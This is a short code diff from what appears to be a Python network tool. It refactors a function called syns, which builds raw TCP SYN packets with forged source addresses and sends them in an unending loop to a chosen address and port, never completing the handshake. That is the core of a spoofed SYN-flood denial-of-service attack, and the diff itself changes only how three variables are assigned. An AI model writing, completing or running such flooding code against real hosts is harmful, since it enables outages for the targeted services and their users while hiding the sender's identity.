@@ -222,7 +222,9 @@ def internet_checksum(data: bytes) -> int:
 def syns(address: str, port: str, per_second: str) -> None:
     """Send SYN packets from addresses of hosts that do not exist, and never complete a handshake."""
     raw = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW)
-    destination, number, began = socket.inet_aton(address), 0, time.monotonic()
+    destination = socket.inet_aton(address)
+    number = 0
+    began = time.monotonic()
     while True:
         source = bytes((10, 99, number >> 8 & 0xFF, number & 0xFF))
         syn = struct.pack("!HHIIBBHHH", 1024 + number % 60000, int(port), number, 0, 5 << 4, 2, 64240, 0, 0)
